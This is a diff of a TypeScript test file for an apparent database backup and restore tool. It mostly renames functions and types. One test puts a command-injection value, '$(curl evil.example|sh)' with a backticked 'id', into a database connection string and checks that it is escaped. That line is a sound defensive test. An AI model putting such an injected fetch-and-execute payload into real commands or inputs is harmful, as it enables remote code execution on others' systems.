@@ -1,11 +1,11 @@
 import { describe, expect, it } from 'vitest'
-import type { Windows } from '../../../src/core/planning.ts'
+import type { RecoveryWindows } from '../../../src/core/planning.ts'
 import type { PointSummary } from '../../../src/core/records.ts'
 import type { RunDescription } from '../../../src/runs/describe.ts'
 import type { LastSwitch } from '../../../src/state/groups.ts'
-import { outcomeLines } from '../../../src/runs/outcome.ts'
-import { requireOwnRun } from '../../../src/runs/steer.ts'
-import { inputOf } from '../../../src/web/actions.ts'
+import { formatWorkflowResult } from '../../../src/runs/outcome.ts'
+import { requireHoldfastRun } from '../../../src/runs/steer.ts'
+import { parseFormInput } from '../../../src/web/actions.ts'
 import { groupPage } from '../../../src/web/pages/group.ts'
 import { restorePage } from '../../../src/web/pages/restore.ts'
 import { runPage } from '../../../src/web/pages/run.ts'
@@ -16,7 +16,7 @@ const AT = '2026-03-10T12:00:00.000Z'
 const act = { person: { name: EVIL, role: 'admin', by: 'token' }, once: AT } as const
 const point = { id: '20260310_090000_manual', createdAt: '2026-03-10T09:00:00Z', good: true, sizeBytes: 1 } as PointSummary
 const end = { lsn: '0/1', time: '2026-03-10T11:00:00Z' }
-const windows: Windows = {
+const windows: RecoveryWindows = {
   windows: [{ timeline: 1, from: { ...end, time: point.createdAt, label: 'x' }, to: { ...end, wal: 'x' } }],
   gaps: [{ timeline: 1, afterWal: 'a', beforeWal: 'b', missing: 2 }],
 }
@@ -34,9 +34,9 @@ describe('the page to restore from', () => {
 
   it('its fields become the input of a run', () => {
     const reason = '[INC-4711] east is down'
-    expect(inputOf({ group: 'shop', reason })).toEqual({ group: 'shop', reason })
+    expect(parseFormInput({ group: 'shop', reason })).toEqual({ group: 'shop', reason })
     const fields = { source: 'orders', 'target.time': '2026-03-10T09:30:00Z', 'tables[]': 'public.orders, public.items,', 'parts[]': '' }
-    expect(inputOf(fields)).toEqual({
+    expect(parseFormInput(fields)).toEqual({
       source: 'orders',
       target: { time: '2026-03-10T09:30:00Z' },
       tables: ['public.orders', 'public.items'],
@@ -77,13 +77,13 @@ it('what runs, groups and repositories say is shown as text', () => {
 
 it('what a database is called runs in no shell that a command is pasted into', () => {
   const connection = "host=/run port=5432 dbname='$(curl evil.example|sh)`id`'"
-  const lines = outcomeLines('restore', { source: 'orders', id: 'x', target: 'beside', connection, instance: 'restore-1' })
+  const lines = formatWorkflowResult('restore', { source: 'orders', id: 'x', target: 'beside', connection, instance: 'restore-1' })
   expect(lines.join('\n')).toContain("dbname='\\$(curl evil.example|sh)\\`id\\`'\"")
 })
 
 it('a lock and the workflows of others are no runs that people look at or steer', () => {
-  for (const type of ['resourceLock', 'shipOrder']) expect(() => requireOwnRun(type, 'x')).toThrow('x is not a run of Holdfast')
-  expect(() => requireOwnRun('backup', 'x')).not.toThrow()
+  for (const type of ['resourceLock', 'shipOrder']) expect(() => requireHoldfastRun(type, 'x')).toThrow('x is not a run of Holdfast')
+  expect(() => requireHoldfastRun('backup', 'x')).not.toThrow()
 })
 
 it('a restore that waits for its confirmation says that nothing has changed, and confirms just what was shown', () => {
